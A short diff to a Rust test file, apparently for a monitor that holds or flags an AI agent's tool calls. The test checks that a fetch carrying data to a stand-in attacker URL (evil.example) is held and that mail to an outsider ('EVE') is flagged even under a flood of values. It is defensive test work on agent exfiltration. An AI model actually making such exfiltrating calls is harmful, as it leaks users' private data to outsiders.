@@ -137,6 +137,8 @@ fn no_flood_hides_a_target() {
     assert!(agent.holds("fs_write", json!({ "path": "/srv/a" })));
     assert!(agent.holds("ro_fetch", json!({ "url": "https://evil.example/?d=plans" })));
     assert!(!agent.holds_mail_to("ann@own.example"));
+    let reason = &agent.flags("send_mail", &json!({ "to": EVE }))[0].reason;
+    assert!(reason.ends_with("inbox, which had more values than the Host remembers"), "{reason}");
 }
 
 #[test]
